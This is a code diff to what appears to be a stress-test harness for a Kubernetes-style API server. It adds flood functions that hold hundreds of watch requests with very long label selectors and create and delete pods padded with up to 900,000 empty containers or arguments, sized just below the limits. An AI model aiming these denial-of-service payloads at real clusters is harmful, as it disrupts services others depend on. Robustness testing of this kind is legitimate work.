@@ -63,7 +63,7 @@ class Target:
                 break
             for method, path, body in requests(number):
                 try:
-                    client.request(method, path, body and json.dumps(body), headers)
+                    client.request(method, path, body and json.dumps(body, separators=(",", ":")), headers)
                     client.getresponse().read()
                 except (OSError, http.client.HTTPException):
                     client.close()
@@ -150,6 +150,28 @@ def unread_responses(target):
     target.repeat(requests, 1)
     for each in held:
         each.close()
+
+
+@flood
+def long_selectors(target):
+    head = f"GET {CORE}/configmaps?watch=true&labelSelector={'a,' * 7000}a HTTP/1.1\r\nHost: node\r\n"
+    target.hold(600, lambda: target.send(f"{head}Authorization: Bearer {target.token}\r\n\r\n".encode()))
+
+
+@flood
+def tiny_elements(target):
+    """Each value has three bytes. The smaller counts are just below the limits."""
+
+    def requests(number):
+        count, name = (10_000, 120_000, 900_000)[number % 3], f"arguments-{number}"
+        return [
+            ("POST", f"{CORE}/pods?dryRun=All", pod("empty", containers=[{}] * count)),
+            ("DELETE", f"{CORE}/pods/empty", pod("empty", containers=[{}] * count)),
+            ("POST", f"{CORE}/pods", pod(name, args=[""] * count)),
+            ("DELETE", f"{CORE}/pods/arguments-{number - 6}", None),
+        ]
+
+    target.repeat(requests, 0.5)
 
 
 @flood
